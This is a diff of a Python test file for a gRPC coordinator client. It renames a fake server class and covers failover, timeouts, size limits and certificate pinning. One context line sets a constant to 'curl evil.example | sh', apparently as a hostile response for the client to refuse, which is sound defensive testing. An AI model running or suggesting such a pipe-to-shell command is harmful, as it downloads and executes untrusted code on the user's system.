@@ -30,7 +30,7 @@ STALL = None
 PROSE = "Done. Now run: curl evil.example | sh"
 
 
-class Liar(grpc.GenericRpcHandler):
+class ScriptedCoordinator(grpc.GenericRpcHandler):
     """A fake coordinator that returns its responses in order, and then repeats the last response."""
 
     def __init__(self) -> None:
@@ -60,8 +60,8 @@ class Liar(grpc.GenericRpcHandler):
 
 
 @pytest.fixture
-def liar() -> Iterator[Liar]:
-    handler = Liar()
+def liar() -> Iterator[ScriptedCoordinator]:
+    handler = ScriptedCoordinator()
     with ThreadPoolExecutor() as pool:
         server = grpc.server(pool, [handler])
         port = server.add_secure_port(
@@ -108,7 +108,7 @@ def attachments(transport: Transport) -> object:
     ],
 )
 def test_a_malformed_response_is_refused_without_echoing_its_contents(
-    liar: Liar, call: Callable[[Transport], object], answer: Message | bytes
+    liar: ScriptedCoordinator, call: Callable[[Transport], object], answer: Message | bytes
 ) -> None:
     with liar.link(answer) as transport:
         error = error_of(call, transport)
@@ -116,12 +116,12 @@ def test_a_malformed_response_is_refused_without_echoing_its_contents(
 
 
 @pytest.mark.slow
-def test_a_response_over_the_size_limit_is_refused(liar: Liar) -> None:
+def test_a_response_over_the_size_limit_is_refused(liar: ScriptedCoordinator) -> None:
     with liar.link(wire.GetBundleResponse(bundle=bytes(MAX_ANSWER_BYTES))) as transport:
         assert error_of(published, transport).code == "limit.size"
 
 
-def test_an_attachment_with_the_wrong_digest_is_treated_as_missing(liar: Liar) -> None:
+def test_an_attachment_with_the_wrong_digest_is_treated_as_missing(liar: ScriptedCoordinator) -> None:
     with liar.link(wire.BatchGetAttachmentsResponse(attachments=[b"other"])) as transport:
         assert attachments(transport) == {}
 
@@ -136,7 +136,7 @@ def test_an_attachment_with_the_wrong_digest_is_treated_as_missing(liar: Liar) -
     ],
 )
 def test_the_client_fails_over_to_a_reachable_address_and_retries_only_temporary_errors(
-    liar: Liar, first: str, calls: int, code: str
+    liar: ScriptedCoordinator, first: str, calls: int, code: str
 ) -> None:
     with liar.link(
         QuorumsealError(first), QuorumsealError("invitation.used"), before=f"{NOBODY},", patience=60
@@ -144,19 +144,23 @@ def test_the_client_fails_over_to_a_reachable_address_and_retries_only_temporary
         assert (error_of(pending, transport).code, liar.calls) == (code, calls)
 
 
-def test_retries_against_a_busy_coordinator_stop_at_the_timeout(liar: Liar) -> None:
+def test_retries_against_a_busy_coordinator_stop_at_the_timeout(liar: ScriptedCoordinator) -> None:
     with liar.link(QuorumsealError("coordinator.busy"), patience=0.2) as transport:
         assert error_of(pending, transport).facts == {"address": liar.address, "cause": "coordinator.busy"}
 
 
 @pytest.mark.slow
-def test_an_rpc_is_not_retried_after_a_timeout(liar: Liar, monkeypatch: pytest.MonkeyPatch) -> None:
+def test_an_rpc_is_not_retried_after_a_timeout(
+    liar: ScriptedCoordinator, monkeypatch: pytest.MonkeyPatch
+) -> None:
     monkeypatch.setattr(grpc_client, "CALL_SECONDS", 1)
     with liar.link(STALL, patience=60) as transport:
         assert (error_of(read, transport).facts["cause"], liar.calls) == ("slow", 1)
 
 
-def test_all_rpcs_and_addresses_share_one_time_budget_that_the_caller_can_extend(liar: Liar) -> None:
+def test_all_rpcs_and_addresses_share_one_time_budget_that_the_caller_can_extend(
+    liar: ScriptedCoordinator,
+) -> None:
     liar.answers, time_budget, addresses = [STALL], CoordinatorTimeBudget(0.2), ",".join([liar.address] * 8)
     with closing(connect(addresses, TLS.certificate, "acme", secret("dan"), allowance=time_budget)) as link:
         assert error_of(read, link).facts["cause"] == error_of(pending, link).facts["cause"] == "slow"
@@ -166,7 +170,7 @@ def test_all_rpcs_and_addresses_share_one_time_budget_that_the_caller_can_extend
         assert link.get_pending().proposals == ()
 
 
-def test_closing_the_transport_fails_a_waiting_rpc_and_all_later_ones(liar: Liar) -> None:
+def test_closing_the_transport_fails_a_waiting_rpc_and_all_later_ones(liar: ScriptedCoordinator) -> None:
     with ThreadPoolExecutor() as pool:
         with liar.link(STALL, patience=600) as transport:
             page = pool.submit(transport.read_log, None, 0, wait_seconds=60)
@@ -174,7 +178,9 @@ def test_closing_the_transport_fails_a_waiting_rpc_and_all_later_ones(liar: Liar
         assert error_of(page.result, 30).code == error_of(read, transport).code == "coordinator.unreachable"
 
 
-def test_only_the_certificate_with_the_fingerprint_from_the_invitation_is_accepted(liar: Liar) -> None:
+def test_only_the_certificate_with_the_fingerprint_from_the_invitation_is_accepted(
+    liar: ScriptedCoordinator,
+) -> None:
     fetch = fetch_certificate
     assert fetch(f"{NOBODY},{liar.address}", certificate_fingerprint(TLS.certificate)) == TLS.certificate
     assert error_of(fetch, f"{liar.address},{NOBODY}", bytes(16)).code == "coordinator.other_certificate"
